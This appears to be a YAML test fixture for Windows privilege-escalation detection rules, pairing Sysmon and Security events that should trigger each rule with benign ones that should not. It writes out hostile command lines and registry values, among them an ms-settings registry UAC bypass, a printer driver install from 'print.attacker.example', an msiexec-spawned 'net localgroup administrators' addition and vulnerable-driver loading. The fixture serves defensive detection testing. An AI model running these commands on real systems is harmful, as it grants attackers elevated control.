- rule: UAC bypass through a registry hijack
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\ms-settings\shell\open\command\(Default)',
       Details: cmd.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\Folder\shell\open\command\DelegateExecute',
       Details: '(Empty)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\ms-settings\shell\open\command\(Default)',
       Details: cmd.exe, User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\ms-settings\shell\open\command\(Default)',
       Details: cmd.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\msiexec.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\ms-settings\shell\open\command\(Default)',
       Details: cmd.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Program Files\App\a.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\app.document\shell\open\command\(Default)',
       Details: 'C:\Program Files\App\a.exe %1'}
- rule: UAC bypass prepared from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add HKCU\Software\Classes\ms-settings\shell\open\command /ve /d cmd.exe
         /f'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query HKCR\exefile\shell\open\command'}
- rule: 'UAC bypass: auto-elevating program spawned a shell'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\fodhelper.exe',
       CommandLine: cmd.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows \System32\winsat.exe', ParentImage: 'C:\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\fodhelper.exe',
       CommandLine: 'cmd.exe & rem SysFxUI'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mmc.exe', ParentImage: 'C:\Windows\System32\eventvwr.exe',
       CommandLine: mmc.exe eventvwr.msc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wusa.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wusa.exe C:\Updates\kb1.msu /extract:C:\Updates'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\changepk.exe', ParentImage: 'C:\Windows\System32\slui.exe',
       CommandLine: 'changepk.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\dism.exe', ParentImage: 'C:\Windows\System32\pkgmgr.exe',
       CommandLine: 'dism.exe /online /enable-feature'}
- rule: 'UAC bypass: hijacked settings program started a shell'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\fodhelper.exe',
       CommandLine: 'cmd.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mmc.exe', ParentImage: 'C:\Windows\System32\eventvwr.exe',
       CommandLine: 'mmc.exe eventvwr.msc'}
- rule: UAC disabled or weakened
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Policies\System\EnableLUA',
       Details: 'DWORD (0x00000000)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Policies\System\EnableLUA',
       Details: 'DWORD (0x00000000)', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Policies\System\EnableLUA',
       Details: 'DWORD (0x00000000)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Policies\System\EnableLUA',
       Details: 'DWORD (0x00000000)'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Policies\System\EnableLUA',
       Details: 'DWORD (0x00000001)'}
- rule: UAC bypass through DLL hijacking
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\Windows \System32\version.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\dism.exe', TargetFilename: 'C:\Windows \System32\version.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetFilename: 'C:\Windows \System32\version.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\Dism.exe',
       TargetFilename:
         'C:\Users\ann\AppData\Local\Temp\0B6C6E9D-2F1A-4C61-9A1D-2B1B6B0A1C11\DismHost.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetFilename: 'C:\$WINDOWS.~BT\NewOS\Windows \System32\version.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\0a1b2c3d-1111-2222-3333-444455556666\DismHost.exe'}
- rule: DISM host files written to a temporary directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\0a1b2c3d-1111-2222-3333-444455556666\DismHost.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\dism.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\0a1b2c3d-1111-2222-3333-444455556666\DismHost.exe'}
- rule: Potato or token impersonation tool
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\TOOLS\GodPotato.exe', CommandLine: GodPotato.exe -cmd whoami}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\services.exe',
       CommandLine: 'cmd.exe /c echo abcdef > \\.\pipe\abcdef'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\whoami.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: whoami}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\GetSystemInfo.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'GetSystemInfo.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\VoicemeeterPotato.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: 'VoicemeeterPotato.exe'}
- rule: Service account spawned a SYSTEM shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd,
       ParentUser: 'NT AUTHORITY\NETWORK SERVICE', User: 'NT AUTHORITY\SYSTEM',
       IntegrityLevel: System}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd, User: 'NT-AUTORITÄT\SYSTEM',
       ParentUser: 'NT-AUTORITÄT\Netzwerkdienst'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', CommandLine: 'cmd & rem C:\Program Files',
       ParentUser: 'NT AUTHORITY\NETWORK SERVICE', User: 'NT AUTHORITY\SYSTEM',
       IntegrityLevel: System}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd, ParentUser: 'NT AUTHORITY\SYSTEM',
       User: 'NT AUTHORITY\SYSTEM'}
- rule: Process started with runas
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\runas.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'runas  /user:EXAMPLE\bob cmd.exe '}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'runas /?'}
- rule: Runas with /netonly or /savecred
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'runas /savecred /user:administrator cmd.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'runas /savecred /user:administrator cmd.exe mmc'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'runas /netonly /user:OTHER\ann "mmc dsa.msc"'}
- rule: SYSTEM or TrustedInstaller shell opened by an elevation tool
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\NSudo.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'NSudo.exe -U:T -P:E cmd'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\AdvancedRun.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: AdvancedRun.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\PsExec64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'PsExec64.exe \\srv1 ipconfig'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\gsudo\gsudo.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'gsudo winget upgrade'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\nircmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'nircmd mutesysvolume 1'}
- rule: SYSTEM shell opened with PsExec
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\PsExec64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: PsExec64.exe -s -i cmd.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\PsExec64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'PsExec64.exe \\srv1 ipconfig'}
- rule: Print spooler spawned a shell
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Windows\System32\spoolsv.exe', CommandLine: '"cmd.exe"'}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Windows\System32\spoolsv.exe',
       CommandLine: '"cmd.exe" & rem C:\Program Files'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\splwow64.exe', ParentImage: 'C:\Windows\System32\spoolsv.exe',
       CommandLine: splwow64.exe 8192}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\spoolsv.exe',
       CommandLine: 'regsvr32.exe /s "C:\Windows\system32\spool\drivers\x64\3\PrintConfig.dll"'}
- rule: Printer or driver installed from an external print server
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32  printui.dll,PrintUIEntry /in /n"\\print.attacker.example\Printer"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32  printui.dll,PrintUIEntry /in /n"\\print.attacker.example\Printer" /b
         a.local\'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32 printui.dll,PrintUIEntry /in /n"\\print1\Floor2"'}
- rule: DLL written to the printer driver directory by an unusual process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\Windows\System32\spool\drivers\x64\3\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\setup.exe',
       TargetFilename: 'C:\Windows\System32\spool\drivers\x64\3\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetFilename: 'C:\Windows\System32\spool\drivers\x64\3\a.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\spoolsv.exe',
       TargetFilename: 'C:\Windows\System32\spool\drivers\x64\3\a.dll'}
- rule: Vulnerable or suspicious driver loaded (BYOVD)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 6, Computer: ws1.example,
       ImageLoaded: 'C:\Windows\Temp\RTCore64.sys', Signed: 'true',
       Signature: MICRO-STAR INTERNATIONAL}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 6, Computer: ws1.example,
       ImageLoaded: 'C:\Users\Public\Microsoft\Windows Defender\RTCore64.sys', Signed: 'true',
       Signature: 'MICRO-STAR INTERNATIONAL'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 6, Computer: ws1.example,
       ImageLoaded: 'C:\Windows\System32\drivers\tcpip.sys', Signed: 'true',
       Signature: Microsoft Windows}
- rule: Kernel driver loader or mapper executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\kdu.exe', OriginalFileName: Hamakaze.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'kdu.exe  -prv 1 -map a.sys'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\sc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'sc create a type= kernel binPath= C:\Windows\System32\drivers\a.sys'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\stinger.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'stinger.exe'}
- rule: Device disabled from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\devcon.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'devcon.exe  disable "ROOT\VMWVMCIHOSTDEV"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\devcon.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'devcon.exe status *'}
- rule: Windows Installer spawned a suspicious shell command
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
       CommandLine: cmd /c net localgroup administrators ann /add}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
       CommandLine: 'cmd /c "C:\Program Files\App\post.bat"'}
- rule: AlwaysInstallElevated enabled
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows\Installer\AlwaysInstallElevated',
       Details: 'DWORD (0x00000001)'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows\Installer\AlwaysInstallElevated',
       Details: 'DWORD (0x00000000)'}
